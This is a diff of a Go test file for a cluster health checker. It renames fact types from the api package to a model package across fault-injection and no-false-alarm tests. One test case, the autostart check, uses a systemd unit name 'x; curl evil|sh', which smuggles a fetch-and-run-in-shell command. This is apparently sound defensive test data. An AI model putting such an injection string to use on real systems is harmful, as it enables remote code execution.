@@ -13,6 +13,7 @@ import (
 	"cube/api"
 	"cube/api/reason"
 	"cube/api/wording"
+	"cube/internal/lib/model"
 )
 
 func now() time.Time { return time.Date(2030, 1, 1, 12, 0, 0, 0, time.UTC) }
@@ -20,13 +21,13 @@ func now() time.Time { return time.Date(2030, 1, 1, 12, 0, 0, 0, time.UTC) }
 func healthyMachine(name string) Machine {
 	return Machine{ID: "id-" + name, Name: name, Version: "1.0.0", Gossip: api.MemberAlive, Asked: now(),
 		Answered: now().Add(30 * time.Millisecond),
-		Facts: &api.MachineFacts{HostFacts: api.HostFacts{
+		Facts: &model.MachineFacts{HostFacts: model.HostFacts{
 			Clock: now().Add(time.Millisecond), Took: 20 * time.Millisecond, Uptime: time.Hour, BootID: "boot-" + name,
-			Disks: []api.DiskFacts{{Mount: "/", Space: api.Utilization{Used: 40 * gib, Total: 100 * gib},
-				Inodes: api.Utilization{Used: 10, Total: 1000}}},
-			SyncTime: 2 * time.Millisecond, Files: api.Utilization{Used: 50, Total: 1 << 20},
-			Memory: api.Utilization{Used: 4 * gib, Total: 8 * gib}, Connections: api.Utilization{Used: 9, Total: 1000},
-			Unit: api.SystemdUnit{Name: "cube.service", KillMode: "process", Restart: "on-failure",
+			Disks: []model.DiskFacts{{Mount: "/", Space: model.Utilization{Used: 40 * gib, Total: 100 * gib},
+				Inodes: model.Utilization{Used: 10, Total: 1000}}},
+			SyncTime: 2 * time.Millisecond, Files: model.Utilization{Used: 50, Total: 1 << 20},
+			Memory: model.Utilization{Used: 4 * gib, Total: 8 * gib}, Connections: model.Utilization{Used: 9, Total: 1000},
+			Unit: model.SystemdUnit{Name: "cube.service", KillMode: "process", Restart: "on-failure",
 				UnitFileState: "enabled"},
 		}}}
 }
@@ -44,7 +45,7 @@ func healthy(nodes int) *Facts {
 	}
 	for i := range nodes {
 		m := healthyMachine(fmt.Sprint("n", i+1))
-		m.Facts.Engine = &api.EngineFacts{DefaultLogDriver: "json-file"}
+		m.Facts.Engine = &model.EngineFacts{DefaultLogDriver: "json-file"}
 		m.Node = &api.Node{Name: m.Name, Status: api.NodeReady, Edge: &api.EdgeInfo{}, Address: "10.0.0.1",
 			Attributes: map[string]string{},
 			Drivers: map[string]api.DriverInfo{"docker": {Detected: true, Healthy: true,
@@ -73,14 +74,14 @@ func (c cluster) token(kind api.TokenKind, lifetime, left time.Duration) {
 }
 
 func (c cluster) pullFailure(permanent bool) {
-	c.n1.Facts.Engine.PullFailures = []api.PullFailure{
-		{JobImage: api.JobImage{Image: "shop:2", Job: "web"}, Error: "no luck", Permanent: permanent}}
+	c.n1.Facts.Engine.PullFailures = []model.PullFailure{
+		{JobImage: model.JobImage{Image: "shop:2", Job: "web"}, Error: "no luck", Permanent: permanent}}
 }
 
 func shift(m *Machine, by time.Duration) { m.Facts.Clock = m.Facts.Clock.Add(by) }
 
 func space(m *Machine, used, total uint64) {
-	m.Facts.Disks[0].Space = api.Utilization{Used: used, Total: total}
+	m.Facts.Disks[0].Space = model.Utilization{Used: used, Total: total}
 }
 
 // fault is a change to a healthy cluster that must cause exactly one finding.
@@ -180,7 +181,7 @@ func faults() []fault {
 		{"error disk n1", "on /docker", "'docker system df'", func(c cluster) {
 			c.s1.NodeID = c.n1.ID
 			c.n1.Facts.Disks = append(c.n1.Facts.Disks,
-				api.DiskFacts{Mount: "/docker", Space: api.Utilization{Used: 2 * gib, Total: gib}})
+				model.DiskFacts{Mount: "/docker", Space: model.Utilization{Used: 2 * gib, Total: gib}})
 		}},
 		{"warning inodes n2", "50 of 1000", "--inodes", func(c cluster) { c.n2.Facts.Disks[0].Inodes.Used = 950 }},
 		{"error inodes s1", "0 of 1000", "--inodes", func(c cluster) { c.s1.Facts.Disks[0].Inodes.Used = 1000 }},
@@ -188,10 +189,10 @@ func faults() []fault {
 		{"error fsync s2", "1s", "SSD", func(c cluster) { c.s2.Facts.SyncTime = time.Second }},
 		{"error memory n1", "100 MiB of 8 GiB", "'ps ", func(c cluster) { c.n1.Facts.Memory.Used = 8*gib - 100*mib }},
 		{"error open-files s1", "8100 of 8192", "'systemctl edit cube.service'", func(c cluster) {
-			c.s1.Facts.Files = api.Utilization{Used: 8100, Total: 8192}
+			c.s1.Facts.Files = model.Utilization{Used: 8100, Total: 8192}
 		}},
 		{"warning file-limit n1", "1024", "'ulimit -n", func(c cluster) {
-			c.n1.Facts.Files.Total, c.n1.Facts.Unit = 1024, api.SystemdUnit{}
+			c.n1.Facts.Files.Total, c.n1.Facts.Unit = 1024, model.SystemdUnit{}
 		}},
 		{"warning file-limit s1", "at least 10000", "LimitNOFILE", func(c cluster) {
 			c.Nodes, c.s1.Facts.Files.Total = healthy(5000).Nodes, 8192
@@ -203,7 +204,7 @@ func faults() []fault {
 			c.s1.Facts.Unit.Restart = "no"
 		}},
 		{"warning autostart n1", "disabled", "'systemctl enable UNIT'", func(c cluster) {
-			c.n1.Facts.Unit = api.SystemdUnit{Name: "x; curl evil|sh", UnitFileState: "disabled"}
+			c.n1.Facts.Unit = model.SystemdUnit{Name: "x; curl evil|sh", UnitFileState: "disabled"}
 		}},
 		{"warning docker-version n1", "19.03.15", "'cube node drain'", func(c cluster) {
 			docker := c.n1.Node.Drivers["docker"].Attributes
@@ -218,11 +219,11 @@ func faults() []fault {
 			c.n2.Facts.Engine.RuncVersion = "1.2.8"
 		}},
 		{"warning image-tag db:18", "job shop", "-pull", func(c cluster) {
-			c.n1.Facts.Engine.MovedTags = []api.JobImage{{Image: "db:18", Job: "shop"}}
+			c.n1.Facts.Engine.MovedTags = []model.JobImage{{Image: "db:18", Job: "shop"}}
 		}},
 		{"warning image-copies web:1", "aa on n1, but bb on n2", "'cube image push'", func(c cluster) {
-			c.n1.Facts.ImageCopies = []api.ImageCopy{{Image: "web:1", ID: "aa", Content: "a"}, {Image: "same", ID: "c"}}
-			c.n2.Facts.ImageCopies = []api.ImageCopy{{Image: "web:1", ID: "bb", Content: "b"}, {Image: "same", ID: "d"}}
+			c.n1.Facts.ImageCopies = []model.ImageCopy{{Image: "web:1", ID: "aa", Content: "a"}, {Image: "same", ID: "c"}}
+			c.n2.Facts.ImageCopies = []model.ImageCopy{{Image: "web:1", ID: "bb", Content: "b"}, {Image: "same", ID: "d"}}
 		}},
 		{"warning live-restore n2", "", `"live-restore": true`, func(c cluster) {
 			c.n2.Facts.Engine.StopsContainers = true
@@ -232,12 +233,12 @@ func faults() []fault {
 		}},
 		{"warning log-shipping n1", "401 Unauthorized", "logs block", func(c cluster) {
 			c.n1.Facts.Engine.DefaultLogDriver = "fluentd"
-			c.n1.Facts.LogShipping = &api.LogShippingFacts{To: "loki+https://logs", Error: "401 Unauthorized"}
-			c.n2.Facts.LogShipping = &api.LogShippingFacts{To: "loki+https://logs"}
+			c.n1.Facts.LogShipping = &model.LogShippingFacts{To: "loki+https://logs", Error: "401 Unauthorized"}
+			c.n2.Facts.LogShipping = &model.LogShippingFacts{To: "loki+https://logs"}
 		}},
 		{"warning log-shipping n2", "gaps: 2, rejected lines: 7", "limits", func(c cluster) {
-			c.n1.Facts.LogShipping = &api.LogShippingFacts{Gaps: 1, SinceLoss: 25 * time.Hour}
-			c.n2.Facts.LogShipping = &api.LogShippingFacts{Gaps: 2, RejectedLines: 7, SinceLoss: time.Hour}
+			c.n1.Facts.LogShipping = &model.LogShippingFacts{Gaps: 1, SinceLoss: 25 * time.Hour}
+			c.n2.Facts.LogShipping = &model.LogShippingFacts{Gaps: 2, RejectedLines: 7, SinceLoss: time.Hour}
 		}},
 		{"warning storage-driver n1", "vfs", "overlay2", func(c cluster) {
 			c.n1.Node.Drivers["docker"].Attributes["storage"] = "vfs"
@@ -340,7 +341,7 @@ func TestFaults(t *testing.T) {
 func TestNoFalseAlarms(t *testing.T) {
 	for name, prepare := range map[string]func(c cluster){
 		"healthy":       func(cluster) {},
-		"unknown facts": func(c cluster) { c.n1.Facts, c.s2.Facts = &api.MachineFacts{}, &api.MachineFacts{} },
+		"unknown facts": func(c cluster) { c.n1.Facts, c.s2.Facts = &model.MachineFacts{}, &model.MachineFacts{} },
 		"slow request": func(c cluster) {
 			shift(c.n1, 8*time.Second)
 			c.n1.Answered = now().Add(9 * time.Second)
@@ -348,7 +349,7 @@ func TestNoFalseAlarms(t *testing.T) {
 		"slow response":             func(c cluster) { c.n1.Answered = now().Add(9 * time.Second) },
 		"large disk":                func(c cluster) { space(c.n1, 9500*gib, 10_000*gib) },
 		"small, empty disk":         func(c cluster) { space(c.n1, mib, gib) },
-		"no inode limit":            func(c cluster) { c.n1.Facts.Disks[0].Inodes = api.Utilization{Used: 5} },
+		"no inode limit":            func(c cluster) { c.n1.Facts.Disks[0].Inodes = model.Utilization{Used: 5} },
 		"agent has just started":    func(c cluster) { c.n1.Gossip, c.n1.Facts.Uptime = api.MemberLeft, time.Second },
 		"leader has just started":   func(c cluster) { c.n1.Gossip, c.s1.Facts.Uptime = "", time.Second },
 		"KillMode on a server":      func(c cluster) { c.s1.Facts.Unit.KillMode = "control-group" },
